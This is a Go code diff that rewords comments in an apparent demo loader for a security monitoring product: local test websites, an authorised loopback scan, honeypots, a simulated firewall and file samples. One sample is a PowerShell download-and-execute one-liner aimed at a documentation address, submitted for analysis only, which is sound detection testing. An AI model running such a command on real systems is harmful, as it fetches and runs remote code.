@@ -32,7 +32,7 @@ import (
 	"fengsui/node/feature/website/websitemod"
 )
 
-// servePortals are three websites, of which one is down. They link to nothing, so a check follows nothing.
+// servePortals serves three websites, one of which is down. They have no links, so a check fetches nothing else.
 func servePortals(w http.ResponseWriter, r *http.Request) {
 	name, ok := map[string]string{"/": "广东省政务服务网", "/education": "广东省教育信息网"}[r.URL.Path]
 	w.Header().Set("Content-Type", "text/html; charset=utf-8")
@@ -59,13 +59,13 @@ func (s *sampleLoader) websites(ctx context.Context) error {
 	)
 }
 
-// scan is authorised for loopback, and ordered for the one port on which the demo has put a server for it.
+// scan authorises scanning of loopback, and starts a scan of the one port on which it has started a server.
 func (s *sampleLoader) scan(ctx context.Context) error {
 	at, err := s.listen(http.HandlerFunc(servePortals))
 	if err != nil {
 		return err
 	}
-	host, port, _ := net.SplitHostPort(at) // it is the listener's own
+	host, port, _ := net.SplitHostPort(at) // the listener's own address is always valid
 	c := s.top.Client()
 	if _, err := assetsmod.Authorise(ctx, c, scanpermit.Permit{
 		Reference: "资产探测授权书（演示）", GrantedBy: "唐雅琴", Targets: []string{host}, Purposes: []string{"inventory"}, Until: time.Now().AddDate(0, 0, 30),
@@ -105,7 +105,7 @@ func (s *sampleLoader) honeypots(ctx context.Context) error {
 	return nil
 }
 
-// sendToHoneypot says something to a honeypot, and hears it out.
+// sendToHoneypot sends payload to a honeypot, and reads until the honeypot closes the connection.
 func sendToHoneypot(ctx context.Context, address, payload string) error {
 	conn, err := (&net.Dialer{}).DialTCP(ctx, "tcp", netip.AddrPort{}, netip.MustParseAddrPort(address))
 	if err != nil {
@@ -119,7 +119,7 @@ func sendToHoneypot(ctx context.Context, address, payload string) error {
 	return errors.Join(conn.CloseWrite(), errorOnly(io.Copy(io.Discard, conn)))
 }
 
-// fakeFirewall is a device that keeps a list of addresses and filters nothing.
+// fakeFirewall returns a simulated firewall that keeps a list of addresses and filters nothing.
 func fakeFirewall() http.Handler {
 	var listed sync.Map
 	mux := http.NewServeMux()
@@ -158,7 +158,7 @@ func (s *sampleLoader) response(ctx context.Context) error {
 	)
 }
 
-// files are judged, never run. The address in the second is one for documentation.
+// files submits two samples, which are analysed but never run. The address in the second is reserved for documentation.
 func (s *sampleLoader) files(ctx context.Context) error {
 	var wide []byte
 	for _, b := range []byte("IEX (New-Object Net.WebClient).DownloadString('http://192.0.2.1/a')") {
@@ -177,7 +177,8 @@ func (s *sampleLoader) files(ctx context.Context) error {
 	)
 }
 
-// business needs the syslog input that province adds.
+// business issues a business system's policy and sends its log. It needs the syslog input that the method province
+// adds.
 func (s *sampleLoader) business(ctx context.Context) error {
 	const name = "benefits"
 	if _, err := s.top.Client().IssuePolicy(ctx, api.PolicyRequest{Kind: "business", Name: name, Body: []byte(day.Benefits)}); err != nil {
@@ -197,7 +198,7 @@ func (s *sampleLoader) data(ctx context.Context) error {
 	if err := datasecmod.SaveDataSource(ctx, c, source); err != nil {
 		return err
 	}
-	// The sensor takes a new source up a moment later, and tells of an endpoint a moment after it has seen it.
+	// The sensor picks up a new source after a short delay, and reports an endpoint shortly after it has seen it.
 	var replayed time.Time
 	return poll(ctx, func() (bool, error) {
 		if found, err := datasecmod.DataAssets(ctx, c, datasec.Filter{Limit: 1}); err != nil || found.Total > 0 || time.Since(replayed) < 15*time.Second {
